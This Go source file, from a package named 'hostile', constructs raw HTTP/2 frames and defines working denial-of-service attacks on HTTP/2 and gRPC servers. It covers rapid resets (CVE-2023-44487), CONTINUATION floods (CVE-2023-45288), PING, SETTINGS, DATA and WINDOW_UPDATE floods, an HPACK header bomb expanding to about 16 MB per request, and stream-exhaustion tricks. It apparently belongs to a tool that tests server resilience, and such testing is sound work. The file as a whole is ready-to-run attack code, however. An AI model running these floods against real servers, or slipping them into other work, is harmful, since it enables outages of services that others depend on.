package hostile

import (
	"bytes"
	"context"
	"encoding/binary"
	"strings"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

const (
	emptySettings = "\x00\x00\x00\x04\x00\x00\x00\x00\x00"
	// maxFrame is the payload that every HTTP/2 peer accepts (RFC 9113, section 4.2).
	maxFrame = 16 << 10
	// manyFrames is the length of a flood of small frames.
	manyFrames = 20_000
)

// appendFrame appends an HTTP/2 frame (RFC 9113, section 4.1).
func appendFrame(b []byte, kind http2.FrameType, flags http2.Flags, stream int, payload []byte) []byte {
	b = binary.BigEndian.AppendUint32(b, uint32(len(payload))<<8|uint32(kind))
	b = binary.BigEndian.AppendUint32(append(b, byte(flags)), uint32(stream))
	return append(b, payload...)
}

// encodeFields encodes names and values without changing the peer's table.
func encodeFields(pairs ...string) []byte {
	var block bytes.Buffer
	encoder := hpack.NewEncoder(&block)
	for i := 0; i < len(pairs); i += 2 {
		_ = encoder.WriteField(hpack.HeaderField{Name: pairs[i], Value: pairs[i+1], Sensitive: true}) // a Buffer does not fail
	}
	return block.Bytes()
}

// frameFloods returns the well-known attacks on HTTP/2, and those on gRPC that need no flow control.
func frameFloods(prefix string, open opener, path string) []Attack {
	head := encodeFields(":method", "POST", ":scheme", "http", ":authority", "x", ":path", path, "content-type", "application/grpc")
	begin := func(b []byte, i int) []byte {
		return appendFrame(b, http2.FrameHeaders, http2.FlagHeadersEndHeaders, 2*i+1, head)
	}
	attack := func(name string, count int, holds bool, first []byte, write func([]byte, int) []byte) Attack {
		return Attack{Name: prefix + name, Count: count, Holds: holds, run: func(r *raid, ctx context.Context) error {
			c, err := open(r, ctx)
			if err != nil {
				return err
			}
			if _, err := c.Write(append([]byte(http2.ClientPreface+emptySettings), first...)); err != nil {
				return err
			}
			return r.flood(ctx, c, write)
		}}
	}
	same := func(kind http2.FrameType, stream int, payload []byte) func([]byte, int) []byte {
		return func(b []byte, _ int) []byte { return appendFrame(b, kind, 0, stream, payload) }
	}
	cancel := binary.BigEndian.AppendUint32(nil, uint32(http2.ErrCodeCancel))
	zeroWindow := appendFrame(nil, http2.FrameSettings, 0, 0, []byte{0, byte(http2.SettingInitialWindowSize), 0, 0, 0, 0})

	// One byte refers to a table entry of 4,000 bytes, so each of these heads expands to 16 MB.
	var bomb bytes.Buffer
	encoder := hpack.NewEncoder(&bomb)
	for range 4000 {
		_ = encoder.WriteField(hpack.HeaderField{Name: "x", Value: strings.Repeat("x", 4000)}) // a Buffer does not fail
	}
	hugeHead := append(bytes.Clone(head), bomb.Bytes()...)

	// This message is small enough for the initial window of a stream.
	unfinished := append(messagePrefix(60_000), make([]byte, 60_000-1)...)

	return []Attack{
		// CVE-2023-44487
		attack("rapid resets", manyFrames/10, false, nil, func(b []byte, i int) []byte {
			return appendFrame(begin(b, i), http2.FrameRSTStream, 0, 2*i+1, cancel)
		}),
		// CVE-2023-45288
		attack("endless CONTINUATION", manyFrames, false, appendFrame(nil, http2.FrameHeaders, 0, 1, head),
			same(http2.FrameContinuation, 1, encodeFields("x", strings.Repeat("x", 100)))),
		// CVE-2019-9512, CVE-2019-9515 and CVE-2019-9518
		attack("PING flood", manyFrames, false, nil, same(http2.FramePing, 0, make([]byte, 8))),
		attack("SETTINGS flood", manyFrames, false, nil, same(http2.FrameSettings, 0, nil)),
		attack("empty DATA flood", manyFrames, false, begin(nil, 0), same(http2.FrameData, 1, nil)),
		attack("WINDOW_UPDATE flood", manyFrames, false, nil, same(http2.FrameWindowUpdate, 0, []byte{0, 0, 0, 1})),
		attack("expanding heads", 20, true, nil, func(b []byte, i int) []byte {
			return appendFrame(b, http2.FrameHeaders, http2.FlagHeadersEndHeaders, 2*i+1, hugeHead)
		}),
		attack("streams without a body", 2000, true, nil, begin),
		attack("responses without a window", 2000, true, zeroWindow, func(b []byte, i int) []byte {
			return appendFrame(begin(b, i), http2.FrameData, http2.FlagDataEndStream, 2*i+1, messagePrefix(0))
		}),
		attack("unfinished messages of 60 kB", 1000, true, nil, func(b []byte, i int) []byte {
			b = begin(b, i)
			for at := 0; at < len(unfinished); at += maxFrame {
				b = appendFrame(b, http2.FrameData, 0, 2*i+1, unfinished[at:min(at+maxFrame, len(unfinished))])
			}
			return b
		}),
	}
}
